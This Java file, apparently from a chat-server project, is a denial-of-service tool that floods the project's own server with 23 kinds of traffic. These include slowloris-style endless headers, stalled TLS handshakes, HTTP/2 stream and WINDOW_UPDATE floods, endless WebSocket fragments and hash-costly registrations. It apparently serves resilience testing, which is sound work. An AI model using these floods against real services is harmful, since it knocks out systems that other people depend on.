package holdfast.tools;

import static java.nio.charset.StandardCharsets.UTF_8;

import holdfast.util.Cases;
import java.io.BufferedReader;
import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.io.InputStream;
import java.io.InputStreamReader;
import java.io.InterruptedIOException;
import java.io.OutputStream;
import java.net.InetSocketAddress;
import java.net.Socket;
import java.nio.ByteBuffer;
import java.security.GeneralSecurityException;
import java.util.Arrays;
import java.util.BitSet;
import java.util.HexFormat;
import java.util.List;
import java.util.Locale;
import java.util.SplittableRandom;
import java.util.concurrent.CountDownLatch;
import java.util.concurrent.Semaphore;
import java.util.concurrent.TimeUnit;
import java.util.concurrent.atomic.AtomicLong;
import java.util.concurrent.locks.LockSupport;
import java.util.stream.Collectors;
import java.util.stream.IntStream;
import javax.net.ssl.SSLContext;
import javax.net.ssl.SSLEngine;
import javax.net.ssl.SSLParameters;
import javax.net.ssl.SSLSocket;
import javax.net.ssl.TrustManager;

/// An attacker that floods a server until its process is killed. It reopens the connections that
/// the server closes. Only `TRAILERS` and the kinds that have `accounts` use credentials.
public final class Flood {
  /// The account with which floods sign in. The caller registers it.
  public static final String ACCOUNT = "{'username':'ann','password':'12345678'}";

  /// The secrets of the webhooks to which floods post. The caller creates them.
  public static final List<String> WEBHOOKS =
      IntStream.range(0, 10).mapToObj(i -> Integer.toString(i).repeat(40)).toList();

  /// A room of all accounts of a flood. The caller creates it.
  public static final String ROOM = "#flood";

  /// The fields of a single sign-on, apart from its code.
  public static final String SSO_FLOW =
      "'verifier':'%s','redirect_uri':'http://127.0.0.1/'".formatted("v".repeat(43));

  /// The kind of traffic.
  public enum Kind {
    /// LOGINs with long tokens, which wait for a log index that is never reached.
    TOKENS(1),
    /// Lines that never end.
    LINES(1_000),
    /// SENDs queued behind a waiting LOGIN.
    SENDS(12),
    /// TLS handshakes that stop after the first message.
    HANDSHAKES(12_000),
    /// Frames with thousands of fields.
    FIELDS(4),
    /// Requests whose responses are never read.
    DEAF(1_000),
    /// Registrations, each of which costs a password hash.
    REGISTER(120),
    /// Short lines of random bytes, whose responses are never read.
    NOISE(200),
    /// Connections that send one PING and stay idle.
    IDLE(17_000),
    /// HISTORY requests for pages of long messages that ann has sent to herself.
    PAGES(100),
    /// Replies to the first message of `ROOM`, whose thread is expensive to search for mentions.
    REPLIES(500),
    /// Messages of many lines to `ROOM`, for IRC connections that all have different capabilities.
    FORMATS(5 * 32),
    /// The longest direct messages, to bea.
    MESSAGES(1),
    /// Single sign-ons with invented codes.
    CODES(100),
    /// HTTP requests with a header that never ends.
    HEADS(5_000),
    /// HTTP requests with 100 headers, sent once all connections are open.
    HEADERS(16_000),
    /// HTTP requests whose responses are never read.
    FILES(1_000),
    /// WebSocket messages that never end.
    FRAGMENTS(1_000),
    /// Incomplete HTTP requests with thousands of short headers.
    SHORT_HEADERS(2_200),
    /// Incomplete webhook posts with thousands of short trailers.
    TRAILERS(900),
    /// TLS handshakes at the web port that stop after the first message.
    WEB_HANDSHAKES(4_000),
    /// HTTP/2 streams with many headers, whose responses are never read.
    STREAMS(100),
    /// An endless stream of HTTP/2 window updates.
    WINDOW_UPDATES(20);

    private final int connections;

    Kind(int connections) {
      this.connections = connections;
    }

    /// Returns the number of accounts that this kind signs in with, beginning with `ACCOUNT`.
    public int accounts() {
      return switch (this) {
        case PAGES, MESSAGES -> 1;
        case REPLIES, FORMATS -> 5;
        default -> 0;
      };
    }

    public boolean needsTls() {
      return this == HANDSHAKES || compareTo(WEB_HANDSHAKES) >= 0;
    }

    public boolean isForWeb() {
      return compareTo(HEADS) >= 0;
    }
  }

  private static final int CONNECT_MS = 10_000;
  private static final int FRAME_BYTES = 250_000;
  private static final int NOISE_BYTES = 8_000;
  private static final int NOISE_LINE_BYTES = 80;
  private static final int PAGES_EACH = 100;
  private static final int HEAD_BYTES = 16_000;
  private static final int HEADERS = 100;
  private static final int FRAGMENT_BYTES = 1_000;
  private static final String SHORT_FIELDS = "a:b\r\n".repeat(3_100);
  private static final int STREAMS_EACH = 120;
  private static final int STREAM_HEADERS = 450;
  private static final int MESSAGES_IN_FLIGHT = 100;
  private static final List<String> CAPABILITIES =
      List.of(
          "account-tag",
          "server-time",
          "message-tags",
          "batch draft/multiline",
          "draft/chathistory");
  private static final AtomicLong NUMBER = new AtomicLong();

  private final Kind kind;
  private final InetSocketAddress server;
  private final int ircPort;

  /// The accounts, each as `name:token`.
  private final List<String> logins;

  private final CountDownLatch connected;
  private final SSLContext tls = SSLContext.getInstance("TLSv1.3");
  private final byte[] hello;

  private Flood(Kind kind, InetSocketAddress server, int ircPort, List<String> logins)
      throws GeneralSecurityException, IOException {
    tls.init(null, new TrustManager[] {new Crowd.AnyCertificate()}, null);
    hello = clientHello();
    this.kind = kind;
    this.server = server;
    this.ircPort = ircPort;
    this.logins = logins;
    connected = new CountDownLatch(kind.connections);
  }

  /// Arguments: kind, host, port, IRC port, and `name:token` for each account.
  public static void main(String[] args)
      throws GeneralSecurityException, IOException, InterruptedException {
    Kind kind = Kind.valueOf(args[0].toUpperCase(Locale.ROOT));
    Flood flood =
        new Flood(
            kind,
            new InetSocketAddress(args[1], Integer.parseInt(args[2])),
            Integer.parseInt(args[3]),
            List.of(args).subList(4, args.length));
    for (int i = 0; i < kind.connections; i++) {
      int number = i;
      Thread.ofVirtual().start(() -> flood.attackForever(number));
    }
    Thread.currentThread().join();
  }

  private void attackForever(int number) {
    // The first connection of each account sends, and the others receive.
    boolean isIrc = kind == Kind.FORMATS && number >= logins.size();
    while (true) {
      try (Socket socket = new Socket()) {
        socket.connect(
            isIrc ? new InetSocketAddress(server.getAddress(), ircPort) : server, CONNECT_MS);
        if (isIrc) {
          listenByIrc(socket, number);
        } else {
          attack(socket, number);
        }
      } catch (IOException e) {
        // The server has closed the connection. Reconnect.
      }
    }
  }

  private void attack(Socket socket, int number) throws IOException {
    OutputStream out = socket.getOutputStream();
    switch (kind) {
      case TOKENS -> repeat(out, line(waitingLogin("x".repeat(FRAME_BYTES))));
      case LINES -> {
        out.write("x".repeat(FRAME_BYTES).getBytes(UTF_8));
        awaitEnd(socket);
      }
      case SENDS -> {
        out.write(line(waitingLogin("x")));
        byte[] send =
            line(
                "{\"type\":\"SEND\",\"payload\":{\"to\":\"@bob\",\"text\":\"%s\"}}"
                    .formatted("é".repeat(8_000)));
        while (true) {
          out.write(send);
        }
      }
      case HANDSHAKES, WEB_HANDSHAKES -> {
        out.write(hello);
        awaitEnd(socket);
      }
      case FIELDS -> {
        byte[] frame = manyFields();
        out.write(line("PING"));
        while (true) {
          out.write(frame);
        }
      }
      case DEAF -> repeat(out, line("HELP"));
      case NOISE -> sendNoise(out);
      case REGISTER -> {
        out.write(
            line(
                "{\"type\":\"REGISTER\",\"payload\":{\"username\":\"x%d-%d\",\"password\":\"12345678\"}}"
                    .formatted(ProcessHandle.current().pid(), NUMBER.incrementAndGet())));
        socket.getInputStream().read();
      }
      case IDLE -> {
        out.write(line("PING"));
        awaitEnd(socket);
      }
      case PAGES -> {
        askForPages(out);
        awaitEnd(socket);
      }
      case REPLIES -> send(socket, number, "'to':'%s','text':'x','reply_to':1".formatted(ROOM), 1);
      case FORMATS -> {
        connected.countDown();
        awaitConnected();
        String text = "@all" + "\\na".repeat(99);
        send(socket, number, "'to':'%s','text':'%s'".formatted(ROOM, text), MESSAGES_IN_FLIGHT);
      }
      case MESSAGES ->
          send(
              socket,
              number,
              "'to':'@bea','text':'%s'".formatted("😀".repeat(8_192)),
              MESSAGES_IN_FLIGHT);
      case CODES -> request(socket, json("SSO_TOKEN", "'code':'invented'," + SSO_FLOW), 1);
      case HEADS -> {
        out.write("GET / HTTP/1.1\r\nCookie: ".getBytes(UTF_8));
        out.write("x".repeat(HEAD_BYTES).getBytes(UTF_8));
        awaitEnd(socket);
      }
      case HEADERS -> sendHeaders(socket);
      case FILES ->
          repeat(out, "GET /index.html HTTP/1.1\r\nHost: 127.0.0.1\r\n\r\n".getBytes(UTF_8));
      case FRAGMENTS -> sendFragments(out);
      case SHORT_HEADERS -> sendAndWait(socket, "GET / HTTP/1.1\r\n" + SHORT_FIELDS);
      case TRAILERS -> sendTrailers(socket);
      case STREAMS -> openStreams(beginHttp2(socket));
      case WINDOW_UPDATES ->
          repeat(
              beginHttp2(socket).getOutputStream(),
              hex("000004 08 00 00000000 00000001".repeat(1_000)));
    }
  }

  /// Returns the name and token of the account of connection `number`.
  private String login(int number) {
    return logins.get(number % logins.size());
  }

  private void send(Socket socket, int number, String fields, int inFlight) throws IOException {
    String token = login(number).split(":", 2)[1];
    socket.getOutputStream().write(json("LOGIN", "'token':'%s'".formatted(token)));
    request(socket, json("SEND", fields), inFlight);
  }

  /// Keeps requests in flight. Once it is signed out, stays connected but sends no more, so that
  /// any further load comes from the requests that the server has accepted.
  private static void request(Socket socket, byte[] request, int inFlight) throws IOException {
    Semaphore window = new Semaphore(inFlight);
    Thread sender =
        Thread.startVirtualThread(() -> {
          try {
            while (true) {
              window.acquire();
              socket.getOutputStream().write(request);
            }
          } catch (IOException | InterruptedException e) {
            // The connection has ended.
          }
        });
    try {
      BufferedReader in = new BufferedReader(new InputStreamReader(socket.getInputStream(), UTF_8));
      boolean isSignedOut = false;
      for (String line = in.readLine(); line != null; line = in.readLine()) {
        boolean isError = line.startsWith("{\"type\":\"ERROR\"");
        isSignedOut |= isError && line.contains("NOT_LOGGED_IN");
        if (!isSignedOut && (isError || line.startsWith("{\"type\":\"OK\""))) {
          window.release();
        }
      }
    } finally {
      sender.interrupt();
    }
  }

  private void listenByIrc(Socket socket, int number) throws IOException {
    String capabilities =
        BitSet.valueOf(new long[] {number / logins.size()}).stream()
            .mapToObj(CAPABILITIES::get)
            .collect(Collectors.joining(" "));
    String lines =
        "CAP REQ :%s\r\nPASS :%s\r\nNICK x\r\nUSER x 0 * :x\r\nCAP END\r\n"
            .formatted(capabilities, login(number));
    socket.getOutputStream().write(lines.getBytes(UTF_8));
    connected.countDown();
    awaitEnd(socket);
    // Like a real client, so that a disabled account's attempts to sign in are no load themselves.
    LockSupport.parkNanos(TimeUnit.SECONDS.toNanos(5));
  }

  private static byte[] json(String type, String fields) {
    return line("{'type':'%s','payload':{%s}}".formatted(type, fields).replace('\'', '"'));
  }

  private static void sendAndWait(Socket socket, String text) throws IOException {
    socket.getOutputStream().write(text.getBytes(UTF_8));
    awaitEnd(socket);
  }

  private static void sendTrailers(Socket socket) throws IOException {
    String secret = WEBHOOKS.get((int) (NUMBER.incrementAndGet() % WEBHOOKS.size()));
    String head = "POST /hooks/" + secret + " HTTP/1.1\r\nHost: 127.0.0.1\r\n";
    sendAndWait(socket, head + "Transfer-Encoding: chunked\r\n\r\n1\r\na\r\n0\r\n" + SHORT_FIELDS);
  }

  /// Opens an HTTP/2 connection whose flow-control window for response bodies is 0.
  private Socket beginHttp2(Socket socket) throws IOException {
    SSLSocket secured =
        (SSLSocket) tls.getSocketFactory().createSocket(socket, "flood", server.getPort(), true);
    SSLParameters parameters = secured.getSSLParameters();
    parameters.setApplicationProtocols(new String[] {"h2"});
    secured.setSSLParameters(parameters);
    secured.getOutputStream().write("PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n".getBytes(UTF_8));
    secured.getOutputStream().write(hex("000006 04 00 00000000 0004 00000000"));
    return secured;
  }

  private static void openStreams(Socket socket) throws IOException {
    // HPACK for GET https://a/, followed by many copies of the header `a: b`.
    byte[] head = hex("82 87 84 010161" + "00 0161 0162".repeat(STREAM_HEADERS));
    ByteArrayOutputStream frames = new ByteArrayOutputStream();
    for (int i = 0; i < STREAMS_EACH; i++) {
      frames.write(hex("%06x 01 05 %08x".formatted(head.length, 2 * i + 1)));
      frames.write(head);
    }
    frames.writeTo(socket.getOutputStream());
    awaitEnd(socket);
  }

  private static byte[] hex(String digits) {
    return HexFormat.of().parseHex(digits.replace(" ", ""));
  }

  private static void repeat(OutputStream out, byte[] bytes) throws IOException {
    while (true) {
      out.write(bytes);
    }
  }

  private void awaitConnected() throws InterruptedIOException {
    try {
      connected.await();
    } catch (InterruptedException e) {
      throw new InterruptedIOException();
    }
  }

  private void sendHeaders(Socket socket) throws IOException {
    connected.countDown();
    awaitConnected();
    String header = "X: " + "x".repeat(HEAD_BYTES / HEADERS - 5) + "\r\n";
    socket.getOutputStream().write(("GET / HTTP/1.1\r\n" + header.repeat(HEADERS)).getBytes(UTF_8));
    awaitEnd(socket);
  }

  private static byte[] manyFields() {
    return line(
        IntStream.range(0, 20_000)
            .mapToObj(i -> "\"f" + i + "\":1")
            .collect(Collectors.joining(",", "{\"type\":\"PING\",\"payload\":{", "}}")));
  }

  private static void askForPages(OutputStream out) throws IOException {
    out.write(line("{\"type\":\"LOGIN\",\"payload\":%s}".formatted(ACCOUNT.replace('\'', '"'))));
    byte[] history =
        line("{\"type\":\"HISTORY\",\"payload\":{\"conversation\":\"@ann\",\"limit\":200}}");
    for (int i = 0; i < PAGES_EACH; i++) {
      out.write(history);
    }
  }

  private static void sendNoise(OutputStream out) throws IOException {
    byte[] noise = new byte[NOISE_BYTES];
    SplittableRandom random = new SplittableRandom(Cases.seed());
    while (true) {
      random.nextBytes(noise);
      for (int i = 0; i < noise.length; i += NOISE_LINE_BYTES) {
        noise[i] = '\n';
      }
      out.write(noise);
    }
  }

  private void sendFragments(OutputStream out) throws IOException {
    out.write(upgrade(server.getPort()));
    // The first fragment of a text message, masked with zeros.
    ByteBuffer part = ByteBuffer.allocate(FRAGMENT_BYTES + 8).put((byte) 0x01).put((byte) 0xfe);
    part.putShort((short) FRAGMENT_BYTES);
    out.write(part.array());
    part.put(0, (byte) 0x00);
    while (true) {
      out.write(part.array());
    }
  }

  static byte[] upgrade(int port) {
    return """
    GET /ws HTTP/1.1
    Host: 127.0.0.1:%1$d
    Origin: http://127.0.0.1:%1$d
    Upgrade: websocket
    Connection: Upgrade
    Sec-WebSocket-Key: dGhlIHNhbXBsZSBub25jZQ==
    Sec-WebSocket-Version: 13

    """
        .formatted(port)
        .replace("\n", "\r\n")
        .getBytes(UTF_8);
  }

  private static void awaitEnd(Socket socket) throws IOException {
    discard(socket.getInputStream());
  }

  static void discard(InputStream in) throws IOException {
    byte[] buffer = new byte[1_024];
    while (in.read(buffer) >= 0) {
      // Ignore the server's responses.
    }
  }

  private static byte[] line(String text) {
    return (text + "\n").getBytes(UTF_8);
  }

  private static String waitingLogin(String token) {
    return "{\"type\":\"LOGIN\",\"min_index\":\"i2.3fa9c012.zzzzzzzz\",\"payload\":{\"token\":\"%s\"}}"
        .formatted(token);
  }

  private byte[] clientHello() throws IOException {
    SSLEngine engine = tls.createSSLEngine();
    engine.setUseClientMode(true);
    ByteBuffer target = ByteBuffer.allocate(engine.getSession().getPacketBufferSize());
    engine.wrap(ByteBuffer.allocate(0), target);
    return Arrays.copyOf(target.array(), target.position());
  }
}
